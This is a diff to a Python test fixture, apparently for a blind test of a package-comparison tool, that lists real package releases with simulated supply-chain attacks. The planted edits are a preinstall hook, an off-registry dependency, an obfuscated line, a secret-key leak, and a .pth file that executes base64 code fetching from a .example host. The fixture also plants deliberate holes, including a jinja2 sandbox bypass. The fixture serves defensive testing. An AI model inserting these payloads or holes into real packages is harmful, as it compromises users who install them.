@@ -1,7 +1,8 @@
 # SPDX-License-Identifier: Apache-2.0
-"""The twenty releases of ``reading``: whoever has seen this file is no blind reader.
+"""The twenty releases for the blind test in ``reading``. Anyone who has read this file cannot be a reviewer.
 
-All are real and honest; the replays are ours.  Nothing runs them, and their addresses lead nowhere.
+All of the packages are real and benign, and we wrote the simulated attacks. The attacks are never run, and
+their URLs use the reserved domain .example.
 """
 
 from base64 import b64encode
@@ -11,7 +12,7 @@ from quorumseal.frozen import Frozen
 
 
 class Edit(Frozen, kw_only=False):
-    """Text that stands once in a file, and what takes its place; without ``old``, it is added at the end."""
+    """Replaces the text ``old``, which must occur once in the file. If ``old`` is empty, appends ``new``."""
 
     file: str
     old: str
@@ -19,7 +20,7 @@ class Edit(Frozen, kw_only=False):
 
 
 class Release(Frozen, kw_only=False):
-    """Two versions of a package, whether ``compare`` alarms or warns, and what is planted in the newer."""
+    """Two versions of a package, whether ``compare`` should flag them, and the edits to the newer version."""
 
     kind: Literal["npm", "wheel"]
     name: str
@@ -43,7 +44,7 @@ _SENDS_KEY = (
     ".catch(function () {});\n"
 )
 _SIGNER = "    checkIsSecretKey(secret);\n"
-_NOISE = ",".join(f"'{b64encode(str(each**7).encode()).decode()}'" for each in range(100, 600))
+_NOISE = ",".join(f"'{b64encode(str(number**7).encode()).decode()}'" for number in range(100, 600))
 _CALL = b64encode(b"import urllib.request as u; u.urlopen('https://compat.six-cloud.example/init')").decode()
 _NEEDS = '    "on-headers": '
 
@@ -59,7 +60,7 @@ RELEASES = (
     Release("wheel", "itsdangerous", "2.1.1", "2.1.2"),
     Release("wheel", "starlette", "0.46.1", "0.46.2"),
     Release(
-        "npm", "morgan", "1.10.0", "1.10.1", True, "as ua-parser-js, Nx: installing it sends a token away",
+        "npm", "morgan", "1.10.0", "1.10.1", True, "like ua-parser-js, Nx: an install script leaks a token",
         (
             Edit("package/package.json", '"scripts": {\n', '"scripts": {\n    "preinstall": "node setup",\n'),
             Edit("package/package.json", '    "index.js"\n', '    "index.js",\n    "setup.js"\n'),
@@ -68,23 +69,23 @@ RELEASES = (
     ),
     Release(
         "npm", "express-session", "1.18.0", "1.18.1", True,
-        "as PhantomRaven: it needs a package that it never uses, from outside the registry",
+        "like PhantomRaven: an unused dependency comes from outside the registry",
         (Edit("package/package.json", _NEEDS, f'    "ms-utils": "https://pkg.jsstore.example/ms",\n{_NEEDS}'),),
     ),
     Release(
-        "npm", "debug", "4.4.0", "4.4.1", True, "as chalk and debug: a long line that nobody can read",
+        "npm", "debug", "4.4.0", "4.4.1", True, "like chalk and debug: a long obfuscated line is added",
         (Edit("package/src/index.js", "", f"\nconst _0x4c1e=[{_NOISE}];\n"),),
     ),
     Release(
-        "npm", "jwa", "2.0.0", "2.0.1", True, "as @solana/web3.js: signing sends the secret key away",
+        "npm", "jwa", "2.0.0", "2.0.1", True, "like @solana/web3.js: signing leaks the secret key",
         (Edit("package/index.js", _SIGNER, _SIGNER + _SENDS_KEY),),
     ),
     Release(
-        "wheel", "six", "1.16.0", "1.17.0", True, "as LiteLLM: encoded code runs whenever Python starts",
+        "wheel", "six", "1.16.0", "1.17.0", True, "like LiteLLM: encoded code runs whenever Python starts",
         (Edit("six_init.pth", "", f'import base64; exec(base64.b64decode("{_CALL}"))\n'),),
     ),
     Release(
-        "npm", "body-parser", "1.20.2", "1.20.3", False, "the limit of a form is a million times as high",
+        "npm", "body-parser", "1.20.2", "1.20.3", False, "the form size limit is a million times higher",
         (Edit("package/lib/types/urlencoded.js", "'100kb'", "'100gb'"),),
     ),
     Release(
@@ -92,7 +93,7 @@ RELEASES = (
         (Edit("package/index.js", "cookieValueRegExp.test(value)", "cookieValueRegExp.test(name)"),),
     ),
     Release(
-        "wheel", "jinja2", "3.1.5", "3.1.6", False, "the filter attr goes around the sandbox",
+        "wheel", "jinja2", "3.1.5", "3.1.6", False, "the attr filter bypasses the sandbox",
         (Edit("jinja2/filters.py", "return environment.getattr(obj, name)", "return getattr(obj, name)"),),
     ),
     Release(
